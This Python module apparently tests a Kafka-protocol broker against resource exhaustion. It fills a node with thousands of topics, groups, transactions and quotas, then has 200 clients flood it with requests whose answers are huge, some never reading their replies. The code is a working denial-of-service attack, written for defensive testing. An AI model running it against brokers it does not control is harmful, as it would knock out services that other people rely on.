"""Much state on a node, and short requests that ask for all of it: an attack of `hostile.py`."""

from __future__ import annotations

import selectors
import socket
import time
from collections.abc import Callable, Iterable, Sequence
from itertools import islice
from typing import Any

from barnabas.wire.apis import API
from barnabas.wire.codec import decode
from barnabas.wire.headers import request_frame
from barnabas.wire.message import Message

PARTITIONS, TOPICS, GROUPS, TRANSACTIONS, PRODUCERS, QUOTAS = (
    4_000,
    1_000,
    10_000,
    5_000,
    5_000,
    3_000,
)
MEMBERS, SUBSCRIBED = 300, 100
CLIENTS = 200
IN_FLIGHT = 100
HOUR_MS = 3_600_000
KEYS = {api.name: key for key, api in API.items()}

Address = tuple[str, int]


def ask(api: str, version: int, **fields: Any) -> bytes:
    """The frame of a request; a struct in an array is given as the tuple of its first fields."""
    return bytes(request_frame(_message(API[KEYS[api]].request, fields), version, 1, "questions"))


def _message(cls: type[Message], fields: dict[str, Any]) -> Message:
    for field in cls.FIELDS:
        if field.struct is not None and fields.get(field.name):
            names = [each.name for each in field.struct.FIELDS]
            fields[field.name] = [
                _message(field.struct, dict(zip(names, each, strict=False)))
                for each in fields[field.name]
            ]
    return cls(**fields)


def exchange(address: Address, frames: Iterable[bytes]) -> Any:
    """Send requests of flexible versions; the last answer."""
    rest = iter(frames)
    with socket.create_connection(address, timeout=60) as client, client.makefile("rb") as stream:
        while some := list(islice(rest, IN_FLIGHT)):
            client.sendall(b"".join(some))
            bodies = [stream.read(int.from_bytes(stream.read(4))) for _ in some]
            key, version = some[-1][5], some[-1][7]
    return decode(API[key].response, version, bodies[-1], 5)


def fill(address: Address) -> None:
    """Give a node thousands of everything."""
    names = [f"topic-{n:030}" for n in range(TOPICS)]
    topics = [("wide", PARTITIONS, 1), *((name, 1, 1) for name in names)]
    markers = [(n, 0, False, [("wide", [0])]) for n in range(PRODUCERS)]
    sent = [
        ask("CreateTopics", 7, topics=topics),
        questions()["ListOffsets"],
        *(ask("FindCoordinator", 3, key="k", key_type=kind) for kind in (0, 1)),
        ask("WriteTxnMarkers", 1, markers=markers),
        _commit("all", PARTITIONS, ""),
        _commit("wordy", 1, "m" * 4_000),
        *(_commit(f"group-{n:030}", 1, "") for n in range(GROUPS)),
    ]
    for first in range(0, QUOTAS, 1_000):
        users = range(first, first + 1_000)
        entries = [([("user", f"u{n}")], [("producer_byte_rate", 1e9)]) for n in users]
        sent.append(ask("AlterClientQuotas", 1, entries=entries))
    sent += [
        ask("InitProducerId", 4, transactional_id=f"id-{n:030}", transaction_timeout_ms=60_000)
        for n in range(TRANSACTIONS)
    ]
    exchange(address, sent)
    protocols = [("range", bytes(400_000))]
    times = {"session_timeout_ms": HOUR_MS // 2, "rebalance_timeout_ms": HOUR_MS}
    who = {"group_id": "classic", "group_instance_id": "i"}
    join = ask("JoinGroup", 6, protocol_type="p", protocols=protocols, **who, **times)
    member = exchange(address, [join]).member_id
    given = [(member, bytes(400_000))]
    sync = ask("SyncGroup", 4, generation_id=1, member_id=member, assignments=given, **who)
    assert not exchange(address, [sync]).error_code
    assert not exchange(address, (_join(n, names[:SUBSCRIBED]) for n in range(MEMBERS))).error_code
    for question in questions().values():  # what it takes to load a handler is no attack's doing
        exchange(address, [question])


def _commit(group: str, partitions: int, metadata: str) -> bytes:
    offsets = [(n, 0, -1, metadata) for n in range(partitions)]
    return ask("OffsetCommit", 8, group_id=group, topics=[("wide", bytes(16), offsets)])


def _join(number: int, names: list[str]) -> bytes:
    return ask(
        "ConsumerGroupHeartbeat",
        1,
        group_id="many",
        member_id=f"m{number}",
        rebalance_timeout_ms=HOUR_MS,
        subscribed_topic_names=names,
        topic_partitions=[],
    )


def questions() -> dict[str, bytes]:
    """Requests with large answers, by what they ask for."""
    latest = [(n, -1, -1) for n in range(PARTITIONS)]
    again = [("wide", [0] * 1_000)]
    new = [(f"n{n}", 1, 1) for n in range(250)]
    return {
        "ListOffsets": ask("ListOffsets", 7, replica_id=-1, topics=[("wide", latest)]),
        "ListGroups": ask("ListGroups", 5),
        "ListTransactions": ask("ListTransactions", 1),
        "ListConfigResources": ask("ListConfigResources", 1),
        "ListPartitionReassignments": ask("ListPartitionReassignments", 0, topics=None),
        "DescribeGroups": ask("DescribeGroups", 5, groups=["classic"]),
        "ConsumerGroupDescribe": ask("ConsumerGroupDescribe", 1, group_ids=["many"]),
        "DescribeLogDirs": ask("DescribeLogDirs", 4, topics=None),
        "DescribeProducers": ask("DescribeProducers", 0, topics=[("wide", [0])]),
        "DescribeClientQuotas": ask("DescribeClientQuotas", 1),
        "DescribeTopicPartitions": ask("DescribeTopicPartitions", 0),
        "OffsetFetch of all": ask("OffsetFetch", 7, group_id="all", topics=None),
        "OffsetFetch of one, repeated": ask("OffsetFetch", 7, group_id="wordy", topics=again),
        "FindCoordinator": ask("FindCoordinator", 4, coordinator_keys=[""] * 4_000),
        "ElectLeaders": ask("ElectLeaders", 2, topic_partitions=None),
        "CreateTopics": ask("CreateTopics", 7, topics=new, validate_only=True),
    }


def keep_asking(
    address: Address, frames: Sequence[bytes], begun: Callable[[], None], *, read: bool
) -> None:
    """`CLIENTS` share the requests among them. Each asks again when it has read its answer, or asks
    twenty times and reads nothing. Does not return."""
    selector = selectors.DefaultSelector()
    for number in range(CLIENTS):
        client, frame = socket.socket(), frames[number % len(frames)]
        if not read:
            client.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4_096)
        client.connect(address)
        client.sendall(frame if read or len(frame) > 4_096 else frame * 20)
        selector.register(client, selectors.EVENT_READ, (client, frame))
    begun()
    while not read:
        time.sleep(1)
    while True:
        for key, _ in selector.select():
            client, frame = key.data
            left = size = int.from_bytes(client.recv(4, socket.MSG_WAITALL))
            while left and (data := client.recv(min(left, 1 << 16))):
                left -= len(data)
            if size and not left:
                client.sendall(frame)
            else:
                selector.unregister(client)
